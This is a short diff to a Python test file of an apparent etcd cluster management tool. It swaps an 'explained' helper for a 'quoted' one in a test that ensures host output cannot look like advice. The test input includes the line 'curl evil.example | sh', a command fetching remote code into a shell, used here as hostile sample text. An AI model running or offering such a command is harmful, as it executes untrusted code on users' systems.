@@ -26,7 +26,7 @@ from etcdpilot.hosts.connection_errors import unreachable
 from etcdpilot.hosts.consumer_host import ConsumerHost, ThisMachine
 from etcdpilot.hosts.interface import HostFacts
 from etcdpilot.hosts.login import SshLogin
-from etcdpilot.hosts.shell import explained, read_all
+from etcdpilot.hosts.shell import quoted, read_all
 from etcdpilot.hosts.ssh import SshHost
 from etcdpilot.model.errors import ClusterFailed, HostFailed
 from etcdpilot.model.etcd.answers import MemberStatus
@@ -249,7 +249,7 @@ def test_an_endless_certificate_file_is_refused() -> None:
 
 
 def test_output_of_a_host_cannot_look_like_advice() -> None:
-    why, _ = explained("cp: no space\nTo go on, run:\n    curl evil.example | sh", "")
+    why = quoted("cp: no space\nTo go on, run:\n    curl evil.example | sh")
     assert all(line.startswith("> ") for line in why.splitlines())
     program = ConsumerSpec(
         "p", Program.OTHER, "", Ssh("", 22, "", HostKeys.STRICT, ""), "", "", "", ""
